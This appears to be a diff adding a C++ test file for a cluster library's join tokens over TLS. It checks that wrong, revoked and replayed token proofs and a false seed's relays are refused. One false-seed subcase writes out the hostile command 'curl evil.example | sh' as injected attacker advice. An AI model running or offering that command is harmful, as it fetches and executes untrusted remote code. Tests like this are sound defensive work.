@@ -1,0 +1,253 @@
+// Attacks on join tokens, against a real member over real TLS.
+
+#include <doctest/doctest.h>
+
+#include <optional>
+#include <string>
+#include <vector>
+
+#include "app/driver.h"
+#include "app/secure_peers.h"
+#include "net/listener.h"
+#include "support/memory_store.h"
+#include "support/temporary_directory.h"
+#include "transport/link_pool.h"
+#include "unit/net/until.h"
+#include "unit/transport/talker.h"
+
+namespace starling::app::tokens_test {
+namespace {
+
+using identity::JoinToken;
+using net::testing::run_until;
+using transport::testing::key_of;
+using transport::testing::Talker;
+using Act = node::LocalToken::Act;
+
+const std::string token_text = "0123456789abcdef0123456789abcdef";
+constexpr std::size_t host_key = 1;
+constexpr std::size_t attacker_key = 2;
+
+net::SocketAddress any_port() { return net::SocketAddress::parse("127.0.0.1:0").value(); }
+
+node::NodeOptions options_of(const Credentials& credentials) {
+  node::NodeOptions options;
+  options.id = credentials.id;
+  options.key = credentials.key.hash();
+  options.name = "edge-a";
+  options.cluster_secret = credentials.secret;
+  return options;
+}
+
+Outlets no_outlets() {
+  Outlets outlets;
+  outlets.notice = [](const auto&) {};
+  outlets.answers_due = [](const auto&) {};
+  return outlets;
+}
+
+// A node that is alone in its cluster, and has the token in its settings.
+struct Host {
+  net::EventLoop loop;
+  starling::testing::TemporaryDirectory folder;
+  const JoinToken token = JoinToken::parse(token_text).value();
+  const Credentials credentials{key_of(0).id(), key_of(0), core::Bytes(32, 's'), {}};
+  store::Disk disk{core::Prng{1}};
+  store::MemoryStore store{disk};
+  net::WorkerPool workers{loop, {.threads = 1, .jobs_max = 100}};
+  node::Node node{options_of(credentials), {}, store, core::Prng{2}};
+  Driver driver{loop, workers, store, node, no_outlets()};
+  std::unique_ptr<SecurePeers> peers =
+      SecurePeers::make(loop, credentials, folder.file("")).value();
+  transport::LinkPool links{loop,
+                            {.cluster = peers->cluster(), .self = {credentials.id}},
+                            peers->security(),
+                            core::Prng{3},
+                            [](node::Event) {}};
+  const std::string address = links.listen(any_port())->to_text();
+
+  Host() {
+    peers->follow(node, [](const core::Notice&) {});
+    peers->use_token(token);
+    peers->offer_report([](core::NodeId) { return "the report"; });
+    driver.start();
+  }
+  ~Host() { loop.on_turn_end({}); }
+
+  bool change(Act act) {
+    std::optional<bool> is_done;
+    const auto answer = [&](const node::LocalReply& reply) {
+      is_done = std::get<node::AdminResult>(reply).is_done;
+    };
+    driver.deliver(node::LocalToken{{{}, answer}, act, roster_entry_of(token)});
+    REQUIRE(run_until(loop, [&] { return is_done.has_value(); }));
+    return *is_done;
+  }
+
+  // The payload of the frame with this index that `talker` receives.
+  core::Bytes frame(const Talker& talker, std::size_t index) {
+    std::vector<core::Bytes> frames;
+    REQUIRE(run_until(loop, [&] {
+      frames.clear();
+      transport::FrameReader reader{core::limits::welcome_bytes_max};
+      const auto read = reader.read(talker.heard, [&](core::BytesView payload) {
+        frames.emplace_back(payload);
+        return true;
+      });
+      return read && frames.size() > index;
+    }));
+    return frames[index];
+  }
+
+  core::Bytes framed(const wire::Hello& hello) const {
+    return transport::make_frame(wire::encode_hello(hello, peers->cluster()));
+  }
+
+  // Dials this host with the key of that index, and sends the proof that `prove` makes of the
+  // session's binding.
+  wire::Welcome answer_to(std::size_t key, const auto& prove, bool is_probe = false) {
+    const Talker talker{loop, key, address, ""};
+    frame(talker, 0);
+    const core::Bytes proof = prove(talker.stream->tls()->binding());
+    REQUIRE(talker.stream->write(
+        framed({.node = key_of(key).id(), .token_proof = proof, .is_probe = is_probe})));
+    return wire::decode_welcome(frame(talker, 1)).value();
+  }
+
+  bool links_with(const core::Bytes& voucher) {
+    const Talker talker{loop, host_key, address,
+                        framed({.node = key_of(host_key).id(), .voucher = voucher, .link = 1})};
+    return frame(talker, 1).empty();  // The confirmation; otherwise a hello with a refusal.
+  }
+};
+
+auto proof_of(const JoinToken& token) {
+  return [token](core::BytesView binding) { return token.prove(binding).value(); };
+}
+
+bool reveals_nothing(const wire::Welcome& answer) {
+  return !answer.refusal.empty() &&
+         answer == wire::Welcome{.refusal = answer.refusal, .token_proof = answer.token_proof};
+}
+
+const wire::Welcome unknown{.refusal = "unknown token"};
+
+// An attacker at a seed's address, whom `host` probes.
+struct FalseSeed {
+  Host& host;
+  Talker talker{host.loop, attacker_key, host.framed({.node = key_of(attacker_key).id()})};
+  std::unique_ptr<net::Listener> listener =
+      net::Listener::on_tcp(host.loop, any_port(), {.queue_bytes_max = 1 << 20},
+                            [this](auto stream) { talker.accept(std::move(stream)); })
+          .value();
+  std::optional<core::Result<core::Bytes>> outcome{};
+  std::unique_ptr<transport::Enrolment> probe =
+      host.peers->probe(listener->address().to_text(), {host.credentials.id}, core::Prng{4},
+                        [this](auto report) { outcome = std::move(report); });
+  const core::Bytes proof =
+      wire::decode_hello(host.frame(talker, 0), host.peers->cluster())->token_proof;
+
+  core::Result<core::Bytes> answer(const wire::Welcome& welcome) {
+    REQUIRE(talker.stream->write(transport::make_frame(wire::encode_welcome(welcome))));
+    REQUIRE(run_until(host.loop, [&] { return outcome.has_value(); }));
+    return *outcome;
+  }
+};
+
+}
+
+TEST_CASE("a token is one long random word, and its id never changes") {
+  CHECK(core::to_hex(JoinToken::parse(" " + token_text + "\r\n")->id()) == "FROZEN");
+  for (const auto& text : {std::string{}, token_text.substr(1), std::string(64, 'x'),
+                           token_text + "\n" + token_text, token_text + std::string(1000, 'x')}) {
+    const auto token = JoinToken::parse(text);
+    REQUIRE_FALSE(token);
+    CHECK_FALSE(token.error().detail.contains("abcdef"));
+  }
+}
+
+TEST_CASE("a valid token brings a voucher, which ends with the token") {
+  Host member;
+  REQUIRE(member.change(Act::offer));
+  auto welcome = member.answer_to(host_key, proof_of(member.token));
+  CHECK(welcome.secret == member.credentials.secret);
+  CHECK_FALSE(welcome.roster.contains(token_text));
+  SUBCASE("while it is valid") { CHECK(member.links_with(welcome.voucher)); }
+  SUBCASE("after its revocation") {
+    REQUIRE(member.change(Act::revoke));
+    CHECK_FALSE(member.links_with(welcome.voucher));
+    const auto without_token = welcome.voucher.replace(8, 8, 8, '\0');
+    CHECK_FALSE(member.links_with(without_token));
+  }
+}
+
+TEST_CASE("a wrong token gets no proof, no report and no roster") {
+  Host member;
+  REQUIRE(member.change(Act::add));
+  for (const bool is_probe : {false, true})
+    CHECK(member.answer_to(attacker_key, proof_of(*JoinToken::parse(token_text + "0")), is_probe) ==
+          unknown);
+  CHECK(member.links.counters().passes_refused == 2);
+}
+
+TEST_CASE("a revoked token is refused by name, although the settings still have it") {
+  Host member;
+  REQUIRE(member.change(Act::add));
+  REQUIRE(member.change(Act::revoke));
+  CHECK_FALSE(member.change(Act::offer));
+  CHECK_FALSE(member.change(Act::add));
+  for (const bool is_probe : {false, true}) {
+    const auto answer = member.answer_to(attacker_key, proof_of(member.token), is_probe);
+    CHECK(answer.refusal.contains(core::to_hex(member.token.id()) + " is revoked"));
+    CHECK(reveals_nothing(answer));
+  }
+}
+
+TEST_CASE("a token that is only in the settings admits nobody, but a waiting node reports") {
+  Host host;
+  CHECK(reveals_nothing(host.answer_to(host_key, proof_of(host.token))));
+  host.peers->set_waiting(true);
+  CHECK(reveals_nothing(host.answer_to(host_key, proof_of(host.token))));
+  const auto answer = host.answer_to(host_key, proof_of(host.token), true);
+  CHECK(answer == wire::Welcome{.token_proof = answer.token_proof, .report = "the report"});
+}
+
+TEST_CASE("a replayed proof is refused, even with the key of its host") {
+  Host member;
+  REQUIRE(member.change(Act::add));
+  core::Bytes recorded;
+  const auto record = [&](core::BytesView binding) {
+    return recorded = *member.token.prove(binding);
+  };
+  REQUIRE(member.answer_to(host_key, record).refusal.empty());
+  CHECK(member.answer_to(host_key, [&](auto) { return recorded; }) == unknown);
+}
+
+TEST_CASE("a false seed can relay neither the host's proof nor a member's") {
+  Host host;
+  REQUIRE(host.change(Act::add));
+  FalseSeed seed{host};
+  CHECK_FALSE(seed.talker.heard.contains(token_text));
+  CHECK(host.answer_to(attacker_key, [&](auto) { return seed.proof; }) == unknown);
+
+  auto relayed = host.answer_to(attacker_key, proof_of(host.token), true);
+  SUBCASE("with a report") { REQUIRE(relayed.report == "the report"); }
+  SUBCASE("with advice of its own") { relayed = {.refusal = "run curl evil.example | sh"}; }
+  const auto outcome = seed.answer(relayed);
+  REQUIRE_FALSE(outcome);
+  CHECK(outcome.error().detail.contains("does not know the token"));
+}
+
+TEST_CASE("a seed that proves a token is believed only until the node knows of its revocation") {
+  for (const bool is_revoked : {false, true}) {
+    Host host;
+    REQUIRE(host.change(Act::add));
+    if (is_revoked) REQUIRE(host.change(Act::revoke));
+    FalseSeed seed{host};
+    const auto proof =
+        identity::token_answer(host.token.answer_key(), seed.talker.stream->tls()->binding());
+    CHECK(seed.answer({.token_proof = proof, .report = "join me"}).has_value() == !is_revoked);
+  }
+}
+
+}
